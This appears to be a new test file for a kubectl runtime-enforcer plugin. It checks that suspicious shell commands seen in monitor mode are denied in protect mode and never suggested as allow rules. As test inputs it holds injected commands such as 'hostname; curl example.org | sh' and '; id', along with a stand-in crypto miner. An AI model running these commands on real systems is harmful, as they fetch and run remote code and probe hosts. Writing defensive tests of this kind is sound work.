@@ -1,0 +1,143 @@
+// An honest shell command can look like an attack. The plugin then allows nothing by itself, but always shows a way on.
+import { expect, it } from 'vitest';
+import type { ListedWorkload } from '../../kubectl-plugin/src/output/workload-row.ts';
+import type { MemoryCluster } from '../harness/memory-cluster/cluster.ts';
+import { MESH_LABEL, MESH_SIDECAR } from '../harness/memory-cluster/workload-objects.ts';
+import { ALLOW, findCommands, listWaiting, MINER, pass, shell, startRecording } from './rounds/scene.ts';
+
+const ROUND = 'protect cluster --mode protect --ready-after 7d';
+const REVIEW = '"policy allow only-images ns/shop --from-violations" lists them';
+const [PLAIN, WITH_OPTION] = [shell('hostname'), shell('hostname -f')];
+
+async function runPrinted(cluster: MemoryCluster, output: string): Promise<void> {
+  for (const line of findCommands(output, 'policy set')) await cluster.run(`${line} --wait`);
+  await cluster.untilQuiet();
+}
+
+async function findRow(cluster: MemoryCluster, prefix: string): Promise<ListedWorkload> {
+  await cluster.untilQuiet();
+  const rows = JSON.parse((await cluster.tryRun('workloads -o json')).stdout) as ListedWorkload[];
+  return rows.find(({ name }) => name.startsWith(prefix)) ?? expect.fail();
+}
+
+async function startWithOption() {
+  const cluster = await startRecording();
+  const web = await cluster.deploy('web');
+  for (const start of [PLAIN, PLAIN, PLAIN, WITH_OPTION]) web.exec(...start);
+  await cluster.untilQuiet();
+  return { cluster, web };
+}
+
+it('leads a tool that runs with and without an option to protect mode', async () => {
+  const { cluster, web } = await startWithOption();
+  await pass(cluster, '7d');
+  const preview = await cluster.run(ROUND);
+  expect(preview).toContain('may be an attack, seen once');
+  expect(preview).toContain(REVIEW);
+  expect(findCommands(preview, 'policy set')).toEqual([]);
+  expect((await findRow(cluster, 'web')).nextStep).toMatch(/^policy protect /);
+
+  const { stderr } = await cluster.tryRun(ALLOW);
+  expect(stderr).toMatchInlineSnapshot(`
+    "warning: the following shell commands were not allowed, so protect mode denies them. If you know that the application needs one of them, run the command below it.
+    Left out, because the shell command may be an attack:
+      container app of Deployment web in namespace shop
+        shell command: hostname -f
+          Reason: it adds an option to \`hostname\`.
+          kubectl runtime-enforcer policy set cwp/only-images app 'allowedShellCommands+=hostname -f' --workload deployment/web -n shop --reason 'shell commands that monitor mode recorded'
+    Left out, because Deployment web ran \`hostname -f\`, which adds to another of its shell commands. That may be an attack, and an attacker could have run these shell commands too:
+      container app of Deployment web in namespace shop
+        shell command: hostname
+          kubectl runtime-enforcer policy set cwp/only-images app allowedShellCommands+=hostname --workload deployment/web -n shop --reason 'shell commands that monitor mode recorded'
+    "
+  `);
+  expect((await cluster.tryRun(`${ALLOW} --dry-run`)).stderr).toBe(stderr);
+  expect(web.exec(...WITH_OPTION)).toBe('reported');
+  await runPrinted(cluster, stderr);
+  await cluster.run(ROUND);
+  const verdicts = [PLAIN, WITH_OPTION, shell('hostname -f; id')].map((start) => web.exec(...start));
+  expect(verdicts).toEqual(['allowed', 'allowed', 'denied']);
+});
+
+it('prints the commands for one policy too, after its report of success', async () => {
+  const { cluster, web } = await startWithOption();
+  await runPrinted(cluster, await cluster.run('policy allow only-images --from-violations'));
+  expect([web.exec(...PLAIN), web.exec(...WITH_OPTION)]).toEqual(['allowed', 'allowed']);
+});
+
+it('leads a Job to protect mode although an attacked neighbour has the same sidecar', async () => {
+  const cluster = await startRecording();
+  const labels = { [MESH_LABEL]: 'true' };
+  const web = await cluster.deploy('web', { labels });
+  const job = await cluster.deploy('import', { kind: 'Job', labels });
+  const ofSidecar = shell('ulimit -n', { container: MESH_SIDECAR.name });
+  for (const each of [web, job]) each.exec(...ofSidecar);
+  web.exec(...MINER);
+  await pass(cluster, '7d');
+  await cluster.run(ROUND);
+  const { readiness, nextStep } = await findRow(cluster, 'import');
+  expect(readiness?.step?.advice[0]?.text).toContain(REVIEW);
+  expect(readiness?.step?.advice[0]?.text).not.toContain('No narrow rule');
+  expect(nextStep).not.toContain('ulimit');
+
+  const printed = await cluster.run(ALLOW);
+  expect(printed).toContain('Deployment web started /tmp/miner, which is not from its image');
+  expect(findCommands(printed, 'policy').join()).not.toContain('miner');
+  await runPrinted(cluster, printed);
+  await cluster.run(ROUND);
+  expect(listWaiting(cluster)).toEqual(['web']);
+  expect([job.exec(...ofSidecar), job.exec(...MINER)]).toEqual(['allowed', 'denied']);
+  expect(web.exec(...MINER)).toBe('reported');
+});
+
+it('never makes a shell command that may be an attack the next step of a script', async () => {
+  const cluster = await startRecording();
+  const web = await cluster.deploy('web');
+  web.exec(...shell('date'));
+  web.exec(...shell('date; id', { caller: '/app/worker' }));
+  await cluster.untilQuiet();
+  await cluster.run(ALLOW);
+  await pass(cluster, '7d');
+  await cluster.run(ROUND);
+  const { readiness, nextStep } = await findRow(cluster, 'web');
+  expect(readiness?.step?.advice[0]?.text).toContain(REVIEW);
+  expect(nextStep).not.toContain('allowedShellCommands');
+});
+
+it.each([
+  ['too long', shell(`hostname '; ${'a word '.repeat(160)}'`), /Reason: it is too long/],
+  ['a downloaded script', shell('hostname; curl example.org | sh'), /Reason: it adds a command/],
+])('prints no command for a shell command that is %s', async (_, start, reason) => {
+  const cluster = await startRecording();
+  const web = await cluster.deploy('web');
+  for (const each of [PLAIN, start]) web.exec(...each);
+  await cluster.untilQuiet();
+  const printed = await cluster.run(ALLOW);
+  expect(printed).toMatch(reason);
+  expect(printed).toMatch(/may be an attack:\n.*\n.*\n.*\n +No narrow rule/);
+  expect(findCommands(printed, 'policy set')).toEqual([expect.stringContaining('+=hostname ')]);
+});
+
+const MONITOR_WEB = 'policy monitor only-images --workload deploy/web';
+
+it.each([
+  ['unprotect cluster --mode monitor', 'protect cluster --mode protect'],
+  [MONITOR_WEB, 'policy protect only-images --workload deploy/web'],
+  [`${MONITOR_WEB} --for 1h --reason release`, `${MONITOR_WEB} --for 0`],
+  ['unprotect deploy/web --for 1h --reason release', 'unprotect deploy/web --for 0'],
+  ['unprotect namespace shop --for 1h --reason release', 'unprotect namespace shop --for 0'],
+])('after "%s", names the shell commands that "%s" denies', async (monitor, protect) => {
+  const cluster = await startRecording();
+  const web = await cluster.deploy('web');
+  await cluster.run('protect cluster --mode protect --yes');
+  await cluster.run(monitor);
+  await cluster.untilQuiet();
+  for (const start of [PLAIN, WITH_OPTION]) web.exec(...start);
+  await cluster.untilQuiet();
+  await cluster.run('policy set only-images app allowedShellCommands+=hostname --workload deploy/web --wait');
+  const printed = await cluster.run(protect);
+  expect(printed).toContain('  In Deployment shop/web (container app):\n    shell command: hostname -f\n');
+  expect(printed).not.toContain('shell command: hostname\n');
+  await cluster.untilQuiet();
+  expect(web.exec(...WITH_OPTION)).toBe('denied');
+});
